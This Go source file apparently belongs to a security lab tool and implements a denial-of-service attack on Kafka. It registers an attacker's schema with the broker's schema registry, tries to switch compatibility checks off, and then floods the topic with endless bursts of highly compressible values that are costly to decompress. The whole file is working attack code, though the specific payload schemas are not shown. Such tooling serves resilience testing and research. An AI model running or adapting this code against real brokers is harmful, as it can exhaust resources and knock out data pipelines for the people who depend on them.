package attack

import (
	"bytes"
	"context"
	"encoding/binary"
	"encoding/json"
	"fmt"
	"io"
	"net/http"
	"net/url"
	"strings"
	"time"

	"github.com/twmb/franz-go/pkg/kgo"

	"github.com/tarnhq/tarn/internal/lab/login"
)

// burstGap is the time between two bursts of values that are costly to fold.
const burstGap = 5 * time.Second

// register makes a schema the topic's, and returns the frame that its values begin with.
// The attacker needs the right to write the topic.
func (t Target) register(ctx context.Context, language, schema string) (frame []byte, _ error) {
	subject := t.Topic + "-value"
	// This matters only after another attack on the same topic, and may need more rights.
	_ = t.call(ctx, http.MethodPut, "/config/"+subject, map[string]string{"compatibility": "NONE"}, new(any))
	var answer struct{ ID uint32 }
	err := t.call(ctx, http.MethodPost, "/subjects/"+subject+"/versions", map[string]string{"schemaType": language, "schema": schema}, &answer)
	return binary.BigEndian.AppendUint32([]byte{0}, answer.ID), err
}

// call makes one request of the broker's HTTP port, and decodes its answer.
func (t Target) call(ctx context.Context, method, path string, body, answer any) error {
	text, err := json.Marshal(body)
	if err != nil {
		return err
	}
	address, err := url.JoinPath(t.HTTP, path)
	if err != nil {
		return err
	}
	req, err := http.NewRequestWithContext(ctx, method, address, bytes.NewReader(text))
	if err != nil {
		return err
	}
	req.Header.Set("Content-Type", "application/json")
	if authorization := t.Login.Authorization(); authorization != "" {
		req.Header.Set("Authorization", authorization)
	}
	transport := &http.Transport{DisableKeepAlives: true}
	if req.URL.Scheme == "https" {
		transport.DialTLSContext = login.DialTLS(t.Login.CA)
	}
	resp, err := transport.RoundTrip(req)
	if err != nil {
		return err
	}
	defer resp.Body.Close()
	if resp.StatusCode != http.StatusOK {
		complaint, _ := io.ReadAll(io.LimitReader(resp.Body, 1<<10))
		return fmt.Errorf("%s %s: %s: %s", method, path, resp.Status, complaint)
	}
	return json.NewDecoder(resp.Body).Decode(answer)
}

// bursts registers a schema, and then sends count copies of a value every burstGap
// with a stock client. They compress to almost nothing.
func (t Target) bursts(ctx context.Context, language, schema string, count int, body []byte) error {
	frame, err := t.register(ctx, language, schema)
	for err != nil {
		sleep(ctx, redialGap)
		if ctx.Err() != nil {
			return fmt.Errorf("the attacker never registered its schema: %w", err)
		}
		frame, err = t.register(ctx, language, schema)
	}
	client, err := kgo.NewClient(append(t.Login.Options(),
		kgo.SeedBrokers(t.Kafka), kgo.ClientID(ClientID), kgo.DefaultProduceTopic(t.Topic), kgo.MaxBufferedRecords(count),
		kgo.ProducerBatchCompression(kgo.ZstdCompression()), kgo.ProducerLinger(100*time.Millisecond),
		kgo.RecordPartitioner(kgo.RoundRobinPartitioner()))...)
	if err != nil {
		return err
	}
	defer client.Close()

	value := append(frame, body...)
	for ctx.Err() == nil {
		for range count {
			client.Produce(ctx, &kgo.Record{Value: value}, nil)
		}
		sleep(ctx, burstGap)
	}
	return nil
}

// numbered joins count copies of a format, each with its number from 1.
func numbered(count int, format, separator string) string {
	parts := make([]string, count)
	for i := range parts {
		parts[i] = fmt.Sprintf(format, i+1)
	}
	return strings.Join(parts, separator)
}
